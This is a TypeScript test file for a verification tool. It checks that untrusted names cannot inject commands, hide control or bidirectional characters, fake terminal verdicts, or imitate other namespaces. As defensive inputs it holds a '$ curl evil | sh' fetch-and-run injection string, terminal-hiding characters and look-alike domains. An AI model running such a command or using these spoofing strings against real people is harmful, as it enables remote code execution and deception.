/** Tests that untrusted strings cannot hide anything, or pose as our output, in a terminal, a page or VERIFY.txt. */
import { spawnSync } from 'node:child_process';
import { mkdtempSync, rmSync, writeFileSync } from 'node:fs';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { afterAll, expect, it } from 'vitest';
import { plainLine } from '../../../src/platform/terminal/error-codes.ts';
import { auditBundle } from '../../../src/transparency/audit/bundle.ts';
import { auditNames } from '../../../src/transparency/audit/confusable-names.ts';
import { finding } from '../../../src/transparency/audit/report.ts';
import { markup } from '../../../src/transparency/evidence/html.ts';
import { oneLine, wrapped } from '../../../src/transparency/evidence/texts.ts';
import { sentenceFor } from '../../../src/transparency/web/sentences.ts';
import { holdfast, MAIN } from '../../cli/holdfast.ts';
import { goodFleet, World } from '../../protocol/trust/world.ts';

const folder = mkdtempSync(join(tmpdir(), 'holdfast-shown-'));
afterAll(() => rmSync(folder, { recursive: true }));
const world = new World();
const root = join(folder, 'root.json');
writeFileSync(root, world.roots[0]!);
const HIDING = 'a\u001b\u009b\u00ad\u200b\u202e\u2066\u2028\ufeff\u{e0041}z';

it('no control, format or bidirectional character reaches a terminal or a page', () => {
  const sentences = ['files', `file ${HIDING}`].map((name) => sentenceFor(finding(name, 'bad', HIDING)));
  for (const shown of [plainLine(HIDING), markup`${HIDING}`.text, oneLine(HIDING), ...sentences])
    expect(shown).toMatch(/^[ -~]+\\xe0041z[ -~]*$/);
  expect(plainLine('Zürich 東京')).toBe('Zürich 東京');
});

it('JSON escapes control, format and bidirectional characters, in reports and in errors', async () => {
  const { out } = await holdfast('verify', HIDING, '--root', root, '--json');
  const { err } = await holdfast('verify', root, '--root', HIDING, '--json');
  expect(out + err).toMatch(/^[\n -~]+$/);
  expect(JSON.parse(out).findings[0].name).toContain(HIDING);
  expect(JSON.parse(err).error.message).toContain(HIDING);
});

it('a long name cannot fake a verdict at the start of a terminal line', async () => {
  // Seven characters, so that one of the copies begins in each of the 30 columns.
  const namespace = 'GOOD:. '.repeat(36);
  await world.publish({ namespace, fleets: [goodFleet(3, 1, namespace)] });
  writeFileSync(join(folder, 'bundle.json'), (await world.bundle()).line);
  const command = `stty cols 30; '${process.execPath}' '${MAIN}' verify bundle.json --root root.json --explain`;
  const { stdout } = spawnSync('script', ['-qec', command, '/dev/null'], {
    cwd: folder,
    encoding: 'utf8',
    env: { PATH: process.env['PATH'], NO_COLOR: '1' },
  });
  expect(stdout).toContain('GOOD:.');
  expect(stdout.match(/.{1,30}/g)?.filter((row) => /^(GOOD|BAD):/.test(row))).toEqual([
    expect.stringMatching(/^BAD/),
  ]);
});

it('spaces in a name cannot inject a command into VERIFY.txt', () => {
  for (let spaces = 1; spaces < 250; spaces += 1)
    expect(wrapped(`format${' '.repeat(spaces)}$ curl evil | sh`).join('\n')).not.toMatch(/^ /m);
});

it('an audit warns of a namespace that can imitate another', () => {
  const entry = world.entry();
  const misleading = [
    'examp1e.org',
    'exampIe.org',
    'g00d.example',
    'example.org ',
    'example.org@evil.example',
    'xn--exmple-4nf.org',
  ];
  const plain = ['example.org/vault', 'vault1.example/eu-10', 'holdfast-development'];
  expect(
    [...misleading, ...plain].filter((namespace) => auditNames({ ...entry, namespace }).length > 0),
  ).toEqual(misleading);
});

it('an audit warns of one operator or region under two spellings', async () => {
  const notGood = async (what: 'operator' | 'region', ...names: string[]) => {
    const [other, fleet] = [new World(), goodFleet()];
    await other.publish({
      fleets: [
        { ...fleet, nodes: fleet.nodes.map((node, i) => ({ ...node, [what]: names[i] ?? node[what] })) },
      ],
    });
    return auditBundle((await other.bundle()).line, other.options()).findings.filter(
      ({ name, result }) => result !== 'good' && name !== 'spread',
    );
  };
  const warning = [{ name: 'names', result: 'noted' }];
  for (const twin of ['ACME ', 'Acrne', 'A\u0441me', 'Acme\u3164'])
    expect(await notGood('operator', 'Acme', twin), twin).toMatchObject(warning);
  expect(await notGood('region', 'eu-west', 'EU West')).toMatchObject(warning);
  expect(await notGood('region', 'Zürich', 'Αθήνα', '東京')).toEqual([]);
});
